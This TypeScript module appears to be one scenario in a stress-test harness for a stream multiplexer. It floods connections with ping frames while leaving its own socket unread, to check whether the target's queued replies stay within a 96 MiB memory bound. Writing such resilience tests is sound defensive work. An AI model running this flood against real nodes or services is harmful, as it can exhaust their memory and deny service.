// Pings of the multiplexer, each of which is answered, by one that reads nothing from its socket.

import { MIB } from '../frames.js'
import type { Attack } from '../attack.js'

const PINGS = 4_096

export const muxerPings: Attack = {
  name: 'pings of the multiplexer, unread',
  mayHold: { bytes: 96 * MIB, because: 'MAX_QUEUED_FRAMES' },
  run: async target => {
    const ping = Buffer.alloc(12)
    ping.writeUInt8(2, 1)
    ping.writeUInt16BE(1, 2)
    const pings = Buffer.concat(Array.from({ length: PINGS }, () => ping))
    while (!target.isOver) {
      const connection = await target.connect()
      const raw = connection as unknown as {
        muxer: { maConn: { send: (bytes: Uint8Array) => boolean, writeBufferLength: number } }
        maConn: { pause: () => void }
      }
      raw.maConn.pause()
      while (!target.isOver && connection.status === 'open') {
        try {
          if (raw.muxer.maConn.writeBufferLength < 4 * MIB) raw.muxer.maConn.send(pings)
        } catch {
          target.wasCutOff()
          break
        }
        await target.rest(1)
      }
      connection.abort(new Error('another one'))
      await target.rest(10)
    }
  }
}
